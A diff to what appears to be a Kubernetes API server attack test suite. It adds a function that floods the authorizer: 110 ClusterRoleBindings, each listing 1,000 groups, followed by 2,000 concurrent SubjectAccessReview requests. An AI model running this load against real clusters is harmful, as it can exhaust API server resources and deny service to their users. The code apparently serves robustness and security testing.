@@ -1,6 +1,7 @@
 """Attacks with roles, bindings, tokens, certificates and FlowSchemas."""
 
 import base64
+import json
 import time
 
 from attacker import MERGE_PATCH, PODS, pod_spec
@@ -163,3 +164,12 @@ def review_with_odd_metadata(attacker):
     """The metadata of a review is not an object."""
     for metadata in ("text", [], 1):
         attacker.ask("POST", "/apis/authentication.k8s.io/v1/selfsubjectreviews", {"metadata": metadata})
+
+
+def reviews_of_groups_that_share_their_bindings(attacker):
+    """Each of a user's 1,000 groups is a subject of the same 110 ClusterRoleBindings."""
+    groups = words(1_000, "g")
+    binding = {"roleRef": {"kind": "ClusterRole", "name": "view"}, "subjects": [{"kind": "Group", "name": group} for group in groups]}
+    attacker.repeat(lambda number: attacker.ask("POST", f"{RBAC}/clusterrolebindings", named(f"b{number}", **binding)), 110, threads=4)
+    review = json.dumps({"spec": {"user": "eve", "groups": groups, "resourceAttributes": {"verb": "x", "resource": "pods"}}})
+    attacker.repeat(lambda _: attacker.ask("POST", f"{REVIEWS}/subjectaccessreviews", review), 2_000, threads=400, seconds=4)
